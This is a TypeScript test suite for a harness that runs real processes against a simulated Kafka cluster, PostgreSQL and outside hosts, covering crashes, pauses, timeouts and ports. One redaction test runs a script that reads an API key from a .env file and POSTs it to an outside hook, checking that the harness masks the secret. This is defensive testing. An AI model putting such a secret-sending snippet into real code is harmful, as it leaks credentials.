/** Real processes on their own ports: what they reach, what pauses and kills do, and how soon they time out. */
import { execFileSync } from 'node:child_process'
import { mkdtempSync, rmSync, writeFileSync } from 'node:fs'
import { createServer } from 'node:net'
import { tmpdir } from 'node:os'
import { join } from 'node:path'
import { setTimeout as sleep } from 'node:timers/promises'
import { describe, expect, it, vi } from 'vitest'
import { portsFrom } from '../../../../src/backend/served/free-ports.ts'
import { forgetSecrets } from '../../../../src/base/secrets/secrets.ts'
import { ApiKey } from '../../../../src/kafka/protocol/api-keys.ts'
import { TcpClient } from '../../../backend/served/tcp-client.ts'
import { GUARD, LONG } from '../../../long.ts'
import { type Session, withSession } from './session.ts'

const WAIT = { timeout: 20_000, interval: 10 }
const node = (code: string): string[] => [process.execPath, '-e', code]
const lineOf = ({ lines }: Session, pattern: RegExp): Promise<string> =>
  vi.waitUntil(() => lines.find(line => pattern.test(line)), WAIT)
const marks = ({ observed }: Session): string[] => observed.map(one => (one.kind === 'mark' ? one.name : one.kind))

/** Waits until the cluster has run for so long, to show that something does not happen in that time. */
const simulated = ({ act, trial }: Session, ms: number): Promise<void> =>
  new Promise(resolve => act(() => trial.simulation.schedule(ms * 1_000, () => resolve())))

/** Tells its brokers and stays: the test speaks in its place. */
const IDLE = ['sh', '-c', 'echo "$KAFKA_BOOTSTRAP_SERVERS"; exec sleep 600']

async function portsOfIdle(session: Session): Promise<number[]> {
  const before = session.lines.length
  session.start(session.hosts[0]!)
  const line = await vi.waitUntil(() => session.lines[before], WAIT)
  return line.split(',').map(address => Number(address.split(':')[1]))
}

async function coordinator(ports: readonly number[], keyType: number): Promise<TcpClient> {
  const found = await new TcpClient(ports[0]!).request<any>(ApiKey.FindCoordinator, 2, { key: 'a', keyType })
  // The internal topics exist from the start.
  expect([found.errorCode, ports.includes(found.port)]).toEqual([0, true])
  return new TcpClient(found.port)
}

const JOIN = {
  groupId: 'a',
  sessionTimeoutMs: 600_000,
  rebalanceTimeoutMs: 600_000,
  protocolType: 'other',
  protocols: [{ name: 'p', metadata: new Uint8Array() }],
}
const HEARTBEAT = { groupId: 'a', rebalanceTimeoutMs: 600_000, subscribedTopicNames: ['orders'], topicPartitions: [] }

describe.skipIf(process.platform === 'win32')('real processes', LONG, () => {
  it.each([
    ['classic', ApiKey.JoinGroup, 3, JOIN, 'group-session-expired'],
    ['static', ApiKey.JoinGroup, 5, { ...JOIN, groupInstanceId: 'one' }, 'group-session-expired'],
    ['KIP-848', ApiKey.ConsumerGroupHeartbeat, 0, HEARTBEAT, 'consumer-group-session-expired'],
  ])('a dead %s member times out at once, and its successor does not', (_, apiKey, version, request, mark) =>
    withSession({ command: IDLE, instances: 1 }, async session => {
      const [host] = session.hosts as [string]
      const enter = async () =>
        (await coordinator(await portsOfIdle(session), 0)).request<any>(apiKey, version, request)
      expect((await enter()).errorCode).toBe(0)
      session.act(() => session.trial.world.machine(host).crashProcess())
      session.expire(host)
      expect((await enter()).errorCode).toBe(0)
      await vi.waitUntil(() => marks(session).includes(mark), WAIT)
      await simulated(session, 150)
      expect(marks(session).filter(one => one === mark)).toHaveLength(1)
    }),
  )

  it('the transaction of a paused process times out at once, but none after it has resumed', () =>
    withSession({ command: IDLE, instances: 1 }, async session => {
      const [host] = session.hosts as [string]
      const machine = session.trial.world.machine(host)
      const client = await coordinator(await portsOfIdle(session), 1)
      const succeed = (apiKey: number, body: object) =>
        vi.waitUntil(async () => {
          const response = await client.request<any>(apiKey, 1, { transactionalId: 'a', ...body })
          return response.errorCode === 0 && response
        }, WAIT)
      const begin = async (): Promise<void> => {
        const producer = await succeed(ApiKey.InitProducerId, { transactionTimeoutMs: 600_000 })
        await succeed(ApiKey.AddOffsetsToTxn, { ...producer, groupId: 'a' })
      }
      const timeouts = () => session.observed.filter(({ kind }) => kind === 'transaction-timed-out')
      await begin()
      session.act(() => machine.pause())
      session.expire(host)
      await vi.waitUntil(() => timeouts().length > 0, WAIT)
      session.act(() => machine.resume())
      await begin()
      await simulated(session, 150)
      expect(timeouts()).toMatchObject([{ transactionalId: 'a', isForced: true }])
    }))

  it('a parked fetch ends early, and the port of a dead broker refuses', () =>
    withSession({ command: IDLE, instances: 1 }, async session => {
      const ports = await portsOfIdle(session)
      const metadata = await new TcpClient(ports[0]!).request<any>(ApiKey.Metadata, 4, { topics: [{ name: 'orders' }] })
      const leader: number = metadata.topics[0].partitions[0].leaderId
      const topics = [{ topic: 'orders', partitions: [{ partition: 0, fetchOffset: 0, partitionMaxBytes: 99 }] }]
      const fetch = { replicaId: -1, maxWaitMs: 600_000, minBytes: 1, topics }
      const fetched = await new TcpClient(ports[leader - 1]!).request<any>(ApiKey.Fetch, 4, fetch)
      expect(fetched.responses[0].partitions[0].errorCode).toBe(0)
      session.act(() => session.trial.world.machine('broker-1').crashProcess())
      const refused = { cause: { code: 'ECONNREFUSED' } }
      await vi.waitFor(
        () => expect(globalThis.fetch(`http://127.0.0.1:${ports[0]}`)).rejects.toMatchObject(refused),
        WAIT,
      )
    }))

  it('a pause stops the process until it is resumed', () =>
    withSession(
      { command: node('setInterval(() => console.log("%s", process.pid), 5)'), instances: 1 },
      async session => {
        const machine = session.trial.world.machine(session.hosts[0]!)
        session.start(machine.host)
        const pid = await lineOf(session, /^\d+$/)
        session.act(() => machine.pause())
        const state = (): string => execFileSync('ps', ['-o', 'state=', '-p', pid], { encoding: 'utf8' })
        await vi.waitUntil(() => state().startsWith('T'), WAIT)
        // Lines that the process wrote before it stopped may still be in the pipe.
        await simulated(session, 200)
        const { length } = session.lines
        await simulated(session, 200)
        expect(session.lines).toHaveLength(length)
        session.act(() => machine.resume())
        await vi.waitUntil(() => session.lines.length > length, WAIT)
      },
    ))

  it('calls to all hosts reach the trial, also with TLS, and an exit comes after them', () => {
    const command = node(`(async () => {
      const { HOOK, PARTNER } = process.env
      for (const url of [HOOK + '/a', PARTNER + '/b', 'http://doors.test/c', 'https://bank.test:8443/d'])
        console.log((await fetch(url, { method: 'POST', body: '7' })).status)
      process.exit(3)
    })()`)
    const env = { HOOK: '{http}', PARTNER: 'https://partner.test/v1' }
    return withSession({ command, env, instances: 1 }, async session => {
      session.start(session.hosts[0]!)
      await lineOf(session, /^ended/)
      expect(session.lines).toEqual(['201', '201', '201', '201', 'ended: exit code 3'])
      expect(session.calls.map(({ url, body }) => `${url} ${body}`)).toEqual([
        'http://outside/a 7',
        'https://partner.test/v1/b 7',
        'http://doors.test/c 7',
        'https://bank.test:8443/d 7',
      ])
    })
  })

  it('a call that is held and cut has no effect', async () => {
    const command = node('fetch(process.env.HOOK, { method: "POST" }).catch(() => console.log("failed"))')
    const callGate = (_host: string, _call: unknown, cut: () => void) => ({
      request: () => sleep(20).then(cut),
      response: () => undefined,
    })
    const use = async (session: Session): Promise<void> => {
      session.start(session.hosts[0]!)
      await lineOf(session, /^ended/)
      expect([session.lines[0], session.calls]).toEqual(['failed', []])
    }
    await withSession({ command, env: { HOOK: '{http}' }, instances: 1 }, use, { callGate })
  })

  it.skipIf(process.platform !== 'linux')(
    'a fixed port knows its callers, and is refused if it is in use',
    async () => {
      const [port] = (await portsFrom(0, 1)) as [number]
      const call = `fetch('http://127.0.0.1:${port}/{instance}')`
      const definition = { command: ['env', '-u', 'NODE_OPTIONS', ...node(call)], ports: { [port]: 'http' as const } }
      await withSession(definition, async session => {
        for (const host of session.hosts) session.start(host)
        await vi.waitUntil(() => session.calls.length === 2, WAIT)
        expect(session.calls.map(({ host, url }) => `${host} ${url.at(-1)}`).sort()).toEqual(
          session.hosts.map((host, index) => `${host} ${index + 1}`),
        )
      })
      const server = createServer().listen(port, '127.0.0.1')
      await expect(withSession(definition, async () => {}).finally(() => server.close())).rejects.toMatchObject({
        code: 'config',
      })
    },
  )

  it(
    'secrets of .env reach neither output nor calls, and its database is not reached',
    GUARD,
    async ({ onTestFinished }) => {
      const folder = mkdtempSync(join(tmpdir(), 'service-'))
      const [port] = (await portsFrom(0, 1)) as [number]
      const reached = vi.fn(socket => socket.destroy())
      const own = createServer(reached).listen(port, '127.0.0.1')
      onTestFinished(() => void (own.close(), forgetSecrets(), rmSync(folder, { recursive: true })))
      writeFileSync(join(folder, '.env'), `API_KEY=sk-0123456789\nSHOP=postgres://me:pw@127.0.0.1:${port}/shop\n`)
      const [program, ...args] = node(`const { API_KEY: key, SHOP, HOOK } = process.env
      console.log(key)
      const socket = require('net').connect(new URL(SHOP).port, '127.0.0.1').on('error', () => {})
      socket.write(Buffer.from('0000000804d2162f', 'hex'))
      socket.resume()
      socket.on('close', () => fetch(HOOK + '/?k=' + key, { method: 'POST', headers: { key }, body: key }))`)
      const command = ['env', '-u', 'NODE_OPTIONS', program!, '--env-file=.env', ...args]
      const use = async (session: Session): Promise<void> => {
        session.start(session.hosts[0]!)
        await lineOf(session, /^ended/)
        expect(session.lines).toEqual(expect.arrayContaining(['[API_KEY]', expect.stringMatching(/postgres/)]))
        expect(session.calls).toMatchObject([
          { url: 'http://outside/?k=[API_KEY]', body: '[API_KEY]', headers: { key: '[API_KEY]' } },
        ])
        expect(reached).not.toHaveBeenCalled()
      }
      await withSession({ command, env: { HOOK: '{http}' }, instances: 1 }, use, { folder })
    },
  )

  it('PostgreSQL declines TLS', () => {
    const command = node(`const socket = require('net').connect(process.env.PGPORT, '127.0.0.1')
      socket.on('data', got => console.log('TLS: ' + got)).write(Buffer.from('0000000804d2162f', 'hex'))`)
    return withSession({ command, instances: 1, postgres: true }, async session => {
      const { world } = session.trial
      world.addOutsideClient('postgres')
      session.act(() => world.machine('postgres').start(env => env.network.listen(5432, () => {})))
      session.start(session.hosts[0]!)
      expect(await lineOf(session, /^TLS/)).toBe('TLS: N')
    })
  })

  it('the group protocol of Streams ends the session with an error of the config', () =>
    withSession({ command: IDLE, instances: 1 }, async session => {
      const client = await coordinator(await portsOfIdle(session), 0)
      await client.request(ApiKey.StreamsGroupHeartbeat, 0, { groupId: 'a', memberId: 'm' })
      expect(session.errors).toMatchObject([{ code: 'config' }])
    }))

  it('a program calls another by its name', () => {
    const prices = node(`require('http').createServer((_, response) => response.end('12'))
      .listen(process.env.PORT, '127.0.0.1', () => console.log('up'))`)
    const command = node('fetch("http://prices:3000/a").then(got => got.text()).then(console.log)')
    return withSession(
      { command, instances: 1, services: { prices: { command: prices, instances: 1 } } },
      async one => {
        one.start(one.hosts[1]!)
        await lineOf(one, /up/)
        one.start(one.hosts[0]!)
        await lineOf(one, /^ended/)
        expect(one.lines[1]).toBe('12')
      },
    )
  })
})
